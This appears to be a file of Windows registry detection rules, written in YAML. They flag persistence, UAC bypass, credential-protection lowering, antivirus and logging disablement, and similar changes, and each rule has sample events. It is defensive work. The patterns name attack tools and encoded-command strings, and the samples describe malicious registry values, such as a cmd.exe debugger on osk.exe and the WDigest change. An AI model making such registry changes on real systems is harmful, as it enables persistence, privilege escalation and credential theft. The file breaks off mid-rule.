      "*rundll32*\\Users\\\\*", "*javascript:*", "*\\Temp\\\\*", "*\\Users\\Public\\\\*", "*\\Downloads\\\\*", "*\\Desktop\\\\*",
      "*\\PerfLogs\\\\*", "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\Software\\Microsoft\\Windows\\CurrentVersion\\Run\\a","Details":"C:\\Users\\Public\\a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4657,"Channel":"Security","ObjectName":"\\REGISTRY\\MACHINE\\SOFTWARE\\Microsoft\\Windows\\CurrentVersion\\RunOnce","NewValue":"mshta a.hta"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\Software\\Microsoft\\Windows\\CurrentVersion\\Run\\a","Details":"C:\\Program Files\\App\\a.exe"}'
        alarms: []

  - id: run-key-set-by-script
    version: 1
    title: Run key set by a script, a registry tool or a program that is not installed
    description: >-
      Installers normally register the programs that start at logon. Check what the value starts and who ran the process that set it.
    severity: low
    attack: [T1547.001]
    where: >-
      event.dataset in (windows.sysmon, windows.security) and ((event.code == 13 and labels.registry_key like ("*\\CurrentVersion\\Run*",
      "*\\Policies\\Explorer\\Run\\\\*")) or (event.code == 4657 and file.path like ("*\\CurrentVersion\\Run*",
      "*\\Policies\\Explorer\\Run"))) and process.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe", "*\\wscript.exe",
      "*\\cscript.exe", "*\\mshta.exe", "*\\rundll32.exe", "*\\regsvr32.exe", "*\\winword.exe", "*\\excel.exe", "*\\powerpnt.exe",
      "*\\msaccess.exe", "*\\mspub.exe", "*\\onenote.exe", "*\\eqnedt32.exe", "*\\reg.exe", "*\\wmiprvse.exe", "*\\Users\\Public\\\\*",
      "*\\Desktop\\\\*", "*\\AppData\\Roaming\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\reg.exe","TargetObject":"HKLM\\Software\\Microsoft\\Windows\\CurrentVersion\\Run\\a"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\msiexec.exe","TargetObject":"HKLM\\Software\\Microsoft\\Windows\\CurrentVersion\\Run\\a"}'
        alarms: []

  - id: logon-program-changed
    version: 1
    title: Program that Windows runs at boot or logon replaced
    description: >-
      The shell, a logon script or another program that Windows starts by itself no longer has its default value. Examine the new value
      and restore the old one.
    severity: medium
    attack: [T1547.004, T1037.001]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\Winlogon\\Shell", "*\\Winlogon\\Userinit",
      "*\\Winlogon\\Taskman", "*\\Winlogon\\Notify\\\\*\\DllName", "*\\Environment\\UserInitMprLogonScript",
      "*\\CurrentVersion\\Windows\\Load", "*\\Session Manager\\BootExecute", "*\\Command Processor\\AutoRun",
      "*\\User Shell Folders\\\\*Startup", "*\\WinStations\\RDP-Tcp\\InitialProgram") and not labels.registry_value like ("explorer.exe",
      "?:\\Windows\\system32\\userinit.exe,", "(Empty)", "autocheck autochk ?", "*\\Start Menu\\Programs\\Startup"))
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (Shell, Userinit, Taskman, DllName,
      UserInitMprLogonScript, Load, BootExecute, AutoRun, "*Startup", InitialProgram) and file.path like ("*\\Winlogon",
      "*\\Winlogon\\Notify\\\\*", "*\\Environment", "*\\CurrentVersion\\Windows", "*\\Session Manager", "*\\Command Processor",
      "*\\User Shell Folders", "*\\WinStations\\RDP-Tcp") and not labels.new_value like ("explorer.exe",
      "?:\\Windows\\system32\\userinit.exe,", "(Empty)", "autocheck autochk ?", "*\\Start Menu\\Programs\\Startup"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Winlogon\\Shell","Details":"explorer.exe, a.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Winlogon\\Shell","Details":"explorer.exe"}'
        alarms: []

  - id: debugger-registered
    version: 1
    title: Program set to run in place of another, or when it exits
    description: >-
      Windows starts the registered debugger or monitor whenever the target runs. On an accessibility program, this gives a SYSTEM shell
      at the logon screen. Remove the value unless a developer set it.
    severity: high
    attack: [T1546.012, T1546.008]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like
      ("*\\Image File Execution Options\\\\*\\Debugger", "*\\Image File Execution Options\\\\*\\VerifierDlls",
      "*\\SilentProcessExit\\\\*\\MonitorProcess", "*\\Accessibility\\ATs\\\\*\\StartExe") and not labels.registry_value like
      ("*vsjitdebugger*", "*procexp*", "(Empty)"))
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (Debugger, VerifierDlls, MonitorProcess,
      StartExe) and file.path like ("*\\Image File Execution Options\\\\*", "*\\SilentProcessExit\\\\*", "*\\Accessibility\\ATs\\\\*") and
      not labels.new_value like ("*vsjitdebugger*", "*procexp*", "(Empty)"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Image File Execution Options\\osk.exe\\Debugger","Details":"cmd.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Image File Execution Options\\a.exe\\MitigationOptions","Details":"1"}'
        alarms: []

  - id: library-registered-for-loading
    version: 1
    title: Library registered to load into Windows processes
    description: >-
      The value makes Windows load a library or a compatibility shim into other processes, such as the print spooler, netsh or every
      program. Check the signature and origin of the file.
    severity: medium
    attack: [T1546, T1547]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\AppInit_DLLs", "*\\AppCertDlls\\\\*",
      "*\\Microsoft\\NetSh\\\\*", "*\\Print\\Monitors\\\\*\\Driver", "*\\Print Processors\\\\*\\Driver", "*\\TimeProviders\\\\*\\DllName",
      "*\\COR_PROFILER_PATH", "*\\AppCompatFlags\\InstalledSDB\\\\*\\DatabasePath", "*\\ServerLevelPluginDll", "*\\AutodialDLL") and
      labels.registry_value like ("*.dll*", "*.sdb")) or (event.dataset == windows.security and event.code == 4657 and (file.path like
      ("*\\AppCertDlls", "*\\Microsoft\\NetSh") or labels.value_name like ("AppInit_DLLs", Driver, DllName, "COR_PROFILER_PATH",
      DatabasePath, ServerLevelPluginDll, AutodialDLL)) and labels.new_value like ("*.dll*", "*.sdb"))) and not process.executable like
      ("*\\msiexec.exe", "*\\TiWorker.exe", "*\\poqexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\NetSh\\a","Details":"C:\\a.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Windows\\AppInit_DLLs","Details":"(Empty)"}'
        alarms: []

  - id: authentication-package-registered
    version: 1
    title: Library registered to receive Windows passwords
    description: >-
      Security packages, password filters and network providers see passwords in clear text. Identify the library, and reset the passwords
      used on this host if it is not part of a product that you installed.
    severity: high
    attack: [T1547.005, T1556.002]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\Control\\Lsa*\\Security Packages",
      "*\\Control\\Lsa*\\Notification Packages", "*\\Control\\Lsa*\\Authentication Packages", "*\\NetworkProvider\\ProviderPath",
      "*\\Services\\NTDS\\LsaDbExtPt", "*\\Services\\NTDS\\DirectoryServiceExtPt")) or (event.dataset == windows.security and event.code
      == 4657 and labels.value_name like ("Security Packages", "Notification Packages", "Authentication Packages", ProviderPath,
      LsaDbExtPt, DirectoryServiceExtPt) and file.path like ("*\\Control\\Lsa*", "*\\NetworkProvider", "*\\Services\\NTDS"))) and not
      process.executable like ("*\\msiexec.exe", "*\\TiWorker.exe", "*\\poqexec.exe", "*\\System32\\lsass.exe",
      "*\\System32\\services.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\reg.exe","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\Lsa\\Security Packages"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\reg.exe","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\Lsa\\LsaPid"}'
        alarms: []

  - id: com-class-hijacked
    version: 1
    title: COM class redirected to a script or a user-writable file
    description: >-
      Programs that use this class will load the registered file instead of the original. Examine the file and the process that registered
      it.
    severity: medium
    attack: [T1546.015]
    where: >-
      event.dataset == windows.sysmon and event.code == 13 and (labels.registry_key like ("*\\CLSID\\\\*\\ScriptletURL*",
      "HKU\\\\*\\CLSID\\\\*\\TreatAs*") or (labels.registry_key like ("*\\CLSID\\\\*\\InprocServer32\\(Default)",
      "*\\CLSID\\\\*\\LocalServer32\\(Default)") and labels.registry_value like ("*\\Users\\\\*", "*\\Temp\\\\*", "*\\PerfLogs\\\\*",
      "*\\Windows\\Tasks\\\\*", "*\\$Recycle.Bin\\\\*", "*powershell*", "*pwsh*", "*cmd.exe*", "*cmd /*", "*%comspec%*", "*wscript*",
      "*cscript*", "*mshta*", "*regsvr32*", "*certutil*", "*bitsadmin*", "*.vbs*", "*.ps1*", "*.bat*", "*.hta*", "*scrobj.dll*",
      "?:\\ProgramData\\\\*") and not labels.registry_value like ("*\\AppData\\Local\\Microsoft\\\\*", "*\\AppData\\Local\\Programs\\\\*",
      "*\\AppData\\Local\\Google\\\\*", "*\\ProgramData\\Microsoft\\\\*")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1_Classes\\CLSID\\{1}\\InprocServer32\\(Default)","Details":"C:\\Users\\Public\\a.dll"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKCR\\CLSID\\{1}\\InprocServer32\\(Default)","Details":"C:\\Program Files\\App\\a.dll"}'
        alarms: []

  - id: uac-bypass-prepared
    version: 1
    title: Registry prepared to bypass User Account Control
    description: >-
      Some Windows programs elevate without a prompt and then run what the user's registry names. Examine the command in the value, and
      the elevated processes that followed.
    severity: high
    attack: [T1548.002]
    where: >-
      event.dataset in (windows.sysmon, windows.security) and ((event.code in (12, 13, 14) and not labels.event_type in (CreateKey,
      DeleteKey) and labels.registry_key like ("HKU\\\\*\\ms-settings\\shell\\\\*", "HKU\\\\*\\ms-settings\\CurVer*",
      "HKU\\\\*\\mscfile\\shell\\\\*", "HKU\\\\*\\exefile\\shell\\\\*", "HKU\\\\*Classes\\Folder\\shell\\open\\command*",
      "HKU\\\\*\\Launcher.SystemSettings\\shell\\\\*", "HKU\\\\*\\AppX*\\shell\\open\\command\\(Default)",
      "HKU\\\\*\\App Paths\\control.exe*", "HKU\\\\*\\Environment\\windir", "HKU\\\\*\\Environment\\systemroot",
      "HKU\\\\*\\Environment\\COR_PROFILER*", "HKU*Classes\\\\*\\SymbolicLinkValue", "*\\ICM\\Calibration\\DisplayCalibrator")) or
      (event.code == 4657 and file.path like ("\\REGISTRY\\USER\\\\*\\ms-settings\\\\*", "\\REGISTRY\\USER\\\\*\\mscfile\\shell\\\\*",
      "\\REGISTRY\\USER\\\\*\\exefile\\shell\\\\*", "\\REGISTRY\\USER\\\\*\\Folder\\shell\\open\\command"))) and not process.executable
      like "*\\System32\\svchost.exe"
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1_Classes\\ms-settings\\shell\\open\\command\\(Default)","Details":"cmd.exe"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1_Classes\\txtfile\\shell\\open\\command\\(Default)","Details":"notepad.exe"}'
        alarms: []

  - id: uac-disabled
    version: 1
    title: User Account Control weakened
    description: >-
      Administrators' programs now elevate without a prompt, or local accounts have full rights over the network. Confirm the change, and
      restore the value.
    severity: medium
    attack: [T1548.002, T1112]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\EnableLUA", "*\\ConsentPromptBehaviorAdmin",
      "*\\PromptOnSecureDesktop") and labels.registry_value like "*(0x00000000)")
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (EnableLUA, ConsentPromptBehaviorAdmin,
      PromptOnSecureDesktop) and labels.new_value == 0)
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like "*\\LocalAccountTokenFilterPolicy" and
      labels.registry_value like "*(0x00000001)")
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like LocalAccountTokenFilterPolicy and
      labels.new_value == 1)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows\\CurrentVersion\\Policies\\System\\EnableLUA","Details":"DWORD (0x00000000)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4657,"Channel":"Security","ObjectValueName":"LocalAccountTokenFilterPolicy","NewValue":"1"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows\\CurrentVersion\\Policies\\System\\EnableLUA","Details":"DWORD (0x00000001)"}'
        alarms: []

  - id: credential-protection-lowered
    version: 1
    title: Protection of Windows credentials lowered in the registry
    description: >-
      The setting keeps passwords in memory, unprotects LSASS, permits weak hashes or opens the recovery account. Restore it, and look for
      a credential dump that follows.
    severity: high
    attack: [T1112, T1556]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\UseLogonCredential",
      "*\\DsrmAdminLogonBehavior", "*\\DisablePasswordChange", "*\\RefusePasswordChange") and labels.registry_value like ("*(0x00000001)",
      "*(0x00000002)", "1", "2"))
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (UseLogonCredential, DsrmAdminLogonBehavior,
      DisablePasswordChange, RefusePasswordChange) and labels.new_value like ("*(0x00000001)", "*(0x00000002)", "1", "2"))
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\RunAsPPL", "*\\LsaCfgFlags",
      "*\\NoLMHash", "*\\LmCompatibilityLevel", "*\\NtlmMinClientSec", "*\\DisableRestrictedAdmin") and labels.registry_value like
      "*(0x00000000)")
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (RunAsPPL, LsaCfgFlags, NoLMHash,
      LmCompatibilityLevel, NtlmMinClientSec, DisableRestrictedAdmin) and labels.new_value == 0)
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\SecurityProviders\\WDigest\\UseLogonCredential","Details":"DWORD (0x00000001)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\Lsa\\RunAsPPL","Details":"DWORD (0x00000001)"}'
        alarms: []

  - id: protection-disabled-in-registry
    version: 1
    title: Antivirus, AMSI or the firewall disabled in the registry
    description: >-
      A process other than the product itself or Group Policy turned a protection off or added an exclusion. Restore the setting, and
      review what ran afterward.
    severity: high
    attack: [T1685, T1112]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like "*\\Windows Defender*\\Disable*" and
      labels.registry_value like "*(0x00000001)") or (event.dataset == windows.security and event.code == 4657 and labels.value_name like
      "Disable*" and file.path like "*\\Windows Defender*" and labels.new_value == 1) or (event.dataset == windows.sysmon and event.code
      == 13 and labels.registry_key like ("*\\TamperProtection", "*\\AmsiEnable", "*\\EnableFirewall") and labels.registry_value like
      "*(0x00000000)") or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (TamperProtection,
      AmsiEnable, EnableFirewall) and labels.new_value == 0) or (event.dataset == windows.sysmon and event.code == 13 and
      labels.registry_key like "*\\Windows Defender\\Exclusions\\\\*\\\\*") or (event.dataset == windows.security and event.code == 4657
      and file.path like "*\\Windows Defender\\Exclusions\\\\*") or (event.dataset == windows.sysmon and event.code == 12 and
      labels.event_type in (DeleteKey, DeleteValue) and labels.registry_key like ("*\\AMSI\\Providers\\\\*", "*\\__PSLockdownPolicy")))
      and not process.executable like ("*\\MsMpEng.exe", "*\\System32\\svchost.exe", "*\\msiexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Policies\\Microsoft\\Windows Defender\\DisableAntiSpyware","Details":"DWORD (0x00000001)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Policies\\Microsoft\\Windows Defender\\DisableAntiSpyware","Details":"DWORD (0x00000000)"}'
        alarms: []

  - id: logging-disabled-in-registry
    version: 1
    title: Windows logging disabled in the registry
    description: >-
      An event channel, tracing, PowerShell logging or a logging service was turned off, so later activity may leave no events. Restore
      the value, and find out who changed it.
    severity: high
    attack: [T1685.001, T1112]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\EnableScriptBlockLogging",
      "*\\EnableModuleLogging", "*\\EnableTranscripting", "*\\\\*ETWEnabled", "*\\ProcessCreationIncludeCmdLine_Enabled") and
      labels.registry_value like "*(0x00000000)") or (event.dataset == windows.security and event.code == 4657 and labels.value_name like
      (EnableScriptBlockLogging, EnableModuleLogging, EnableTranscripting, "*ETWEnabled", "ProcessCreationIncludeCmdLine_Enabled") and
      labels.new_value == 0) or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like
      ("*\\WINEVT\\Channels\\\\*/Operational\\Enabled", "*\\Autologger\\EventLog-*\\Enabled", "*\\Autologger\\EventLog-*\\Start") and
      labels.registry_value like "*(0x00000000)") or (event.dataset == windows.security and event.code == 4657 and labels.value_name like
      (Enabled, Start) and file.path like ("*\\WINEVT\\Channels\\\\*/Operational", "*\\Autologger\\EventLog-*") and labels.new_value == 0)
      or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\Services\\EventLog\\Start",
      "*\\Services\\Sysmon*\\Start") and labels.registry_value like ("*(0x00000004)", "4")) or (event.dataset == windows.security and
      event.code == 4657 and labels.value_name like Start and file.path like ("*\\Services\\EventLog", "*\\Services\\Sysmon*") and
      labels.new_value like ("*(0x00000004)", "4")) or (event.dataset == windows.sysmon and event.code in (12, 13) and labels.registry_key
      like "*\\Control\\MiniNt*")) and not process.executable like ("*\\TiWorker.exe", "*\\poqexec.exe", "*\\wevtutil.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Policies\\Microsoft\\Windows\\PowerShell\\ScriptBlockLogging\\EnableScriptBlockLogging","Details":"DWORD (0x00000000)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Services\\EventLog\\Start","Details":"DWORD (0x00000002)"}'
        alarms: []

  - id: remote-desktop-opened
    version: 1
    title: Remote Desktop enabled or weakened in the registry
    description: >-
      Remote Desktop was turned on, moved to another port, or set to allow shadowing or logons without network-level authentication.
      Confirm the change, and review the sessions that followed.
    severity: medium
    attack: [T1021.001, T1112]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\fDenyTSConnections",
      "*\\UserAuthentication", "*\\fSingleSessionPerUser") and labels.registry_value like "*(0x00000000)") or (event.dataset ==
      windows.security and event.code == 4657 and labels.value_name like (fDenyTSConnections, UserAuthentication, fSingleSessionPerUser)
      and labels.new_value == 0) or (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like
      ("*\\RDP-Tcp\\PortNumber", "*\\Terminal Services\\Shadow", "*\\TermService\\Parameters\\ServiceDll")) or (event.dataset ==
      windows.security and event.code == 4657 and labels.value_name like (PortNumber, Shadow, ServiceDll) and file.path like
      ("*\\RDP-Tcp", "*\\Terminal Services", "*\\TermService\\Parameters"))) and not process.executable like ("*\\TiWorker.exe",
      "*\\poqexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\Terminal Server\\fDenyTSConnections","Details":"DWORD (0x00000000)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Control\\Terminal Server\\fDenyTSConnections","Details":"DWORD (0x00000001)"}'
        alarms: []

  - id: service-command-changed
    version: 1
    title: Service pointed at a shell or a user-writable file
    description: >-
      The service will run this command as SYSTEM. Changing an existing service avoids the event for new ones. Restore the value, and
      check the network logons of the same minute.
    severity: high
    attack: [T1543.003, T1574.011, T1569.002]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\Services\\\\*\\ImagePath",
      "*\\Services\\\\*\\ServiceDll", "*\\Services\\\\*\\FailureCommand") and labels.registry_value like ("*powershell*", "*pwsh*",
      "*cmd.exe*", "*cmd /*", "*%comspec%*", "*wscript*", "*cscript*", "*mshta*", "*regsvr32*", "*certutil*", "*bitsadmin*", "*.vbs*",
      "*.ps1*", "*.bat*", "*.hta*", "*rundll32*", "*\\Users\\Public\\\\*", "*\\Windows\\Temp\\\\*", "*\\pipe\\\\*", "*\\ADMIN$\\\\*"))
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (ImagePath, ServiceDll, FailureCommand) and
      file.path like "*\\Services\\\\*" and labels.new_value like ("*powershell*", "*pwsh*", "*cmd.exe*", "*cmd /*", "*%comspec%*",
      "*wscript*", "*cscript*", "*mshta*", "*regsvr32*", "*certutil*", "*bitsadmin*", "*.vbs*", "*.ps1*", "*.bat*", "*.hta*",
      "*rundll32*", "*\\Users\\Public\\\\*", "*\\Windows\\Temp\\\\*", "*\\pipe\\\\*", "*\\ADMIN$\\\\*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Services\\a\\ImagePath","Details":"cmd.exe /c a.bat"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Services\\a\\ImagePath","Details":"C:\\Program Files\\App\\a.exe"}'
        alarms: []

  - id: office-protection-lowered
    version: 1
    title: Office set to run macros or to load code at its start
    description: >-
      Office will run macros without a warning, skip Protected View, or load a library or page at every start. Restore the value, and
      examine the process that set it.
    severity: medium
    attack: [T1112, T1137]
    where: >-
      ((event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like ("*\\VBAWarnings", "*\\AccessVBOM",
      "*\\Disable*InPV", "*\\EnableUnsafeClientMailRules", "*\\LoadMacroProviderOnBoot") and labels.registry_value like "*(0x00000001)")
      or (event.dataset == windows.security and event.code == 4657 and labels.value_name like (VBAWarnings, AccessVBOM, "Disable*InPV",
      EnableUnsafeClientMailRules, LoadMacroProviderOnBoot) and labels.new_value == 1) or (event.dataset == windows.sysmon and event.code
      == 13 and labels.registry_key like ("*\\Office test\\Special\\Perf\\\\*", "*\\Outlook\\WebView\\\\*\\\\*")) or (event.dataset ==
      windows.security and event.code == 4657 and file.path like ("*\\Office test\\Special\\Perf", "*\\Outlook\\WebView\\\\*"))) and not
      process.executable like "*\\System32\\svchost.exe"
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1\\Software\\Microsoft\\Office\\16.0\\Word\\Security\\VBAWarnings","Details":"DWORD (0x00000001)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1\\Software\\Microsoft\\Office\\16.0\\Word\\Security\\VBAWarnings","Details":"DWORD (0x00000004)"}'
        alarms: []

  - id: account-hidden-in-registry
    version: 1
    title: Local account hidden or edited directly in the registry
    description: >-
      An account was removed from the logon screen, or its record in the SAM was written without the account management interface. List
      the local accounts and their rights.
    severity: high
    attack: [T1564.002, T1098]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like "*\\SpecialAccounts\\UserList\\\\*" and
      labels.registry_value like "*(0x00000000)")
      or (event.dataset == windows.security and event.code == 4657 and file.path like "*\\SpecialAccounts\\UserList" and labels.new_value
      == 0)
      or (event.dataset == windows.sysmon and event.code in (12, 13) and (labels.registry_key like
      "*\\SAM\\Domains\\Account\\Users\\Names\\\\*$*" or (labels.registry_key like "*\\SAM\\Domains\\Account\\Users\\\\*" and exists
      process.executable and not process.executable like "*\\lsass.exe")))
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\SOFTWARE\\Microsoft\\Windows NT\\CurrentVersion\\Winlogon\\SpecialAccounts\\UserList\\eve","Details":"DWORD (0x00000000)"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","Image":"C:\\Windows\\System32\\lsass.exe","TargetObject":"HKLM\\SAM\\SAM\\Domains\\Account\\Users\\000003E9\\F"}'
        alarms: []

  - id: port-forwarding-configured
    version: 1
    title: Port forwarding configured on a Windows host
    description: >-
      The host relays connections to another address, which intruders use to reach internal systems. List the entries with netsh interface
      portproxy show all, and remove those that nobody needs.
    severity: medium
    attack: [T1090.001]
    where: >-
      (event.dataset == windows.sysmon and event.code == 13 and labels.registry_key like "*\\PortProxy\\v?tov?\\\\*\\\\*")
      or (event.dataset == windows.security and event.code == 4657 and file.path like "*\\PortProxy\\v?tov?\\\\*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Services\\PortProxy\\v4tov4\\tcp\\0.0.0.0/8443","Details":"192.0.2.7/3389"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKLM\\System\\CurrentControlSet\\Services\\Tcpip\\Parameters\\Domain","Details":"example"}'
        alarms: []

  - id: code-stored-in-registry
    version: 1
    title: Encoded program or script stored in the registry
    description: Malware keeps its code in the registry to avoid file scans. Export the value for analysis, and find what loads it.
    severity: medium
    attack: [T1027.011, T1112]
    where: >-
      event.dataset == windows.sysmon and event.code == 13 and labels.registry_value like ("TVqQAA*", "TVpQAA*", "*FromBase64String*",
      "*powershell* -enc*", "*Invoke-Expression*", "*iex(*", "*iex (*", "*RunHTMLApplication*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1\\Software\\a\\b","Details":"TVqQAAMAAAAE"}'
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":13,"Channel":"Microsoft-Windows-Sysmon/Operational","TargetObject":"HKU\\S-1-5-21-1\\Software\\a\\b","Details":"Binary Data"}'
        alarms: []

  - id: trust-settings-changed
    version: 1
